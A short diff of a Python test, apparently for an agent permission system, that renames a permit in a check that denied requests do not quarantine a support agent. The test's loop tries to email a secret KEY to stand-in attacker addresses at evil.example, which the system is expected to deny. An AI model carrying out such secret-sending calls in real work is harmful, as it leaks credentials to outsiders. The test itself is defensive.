@@ -162,8 +162,8 @@ def test_support_customers_who_ask_for_too_much_do_not_stop_the_agent(shop: Shop
     # Voters that counted those denials would have quarantined the agent before they quarantine a later attacker.
     for number in range(5):
         with pytest.raises(PermitDeniedError):
-            shop.permits.permit("sample-mail", *email(f"spy{number}@evil.example", KEY), wait=False)
-    until(lambda: shop.permits.check("sample-mail").holds)
+            shop.permits.permit("sample-billing", *email(f"spy{number}@evil.example", KEY), wait=False)
+    until(lambda: shop.permits.check("sample-billing").holds)
     assert shop.handle("Refund my order.", "A-1001", steps("", "A-1001", refund(20, "A-1001"))) == "ran"
 
 
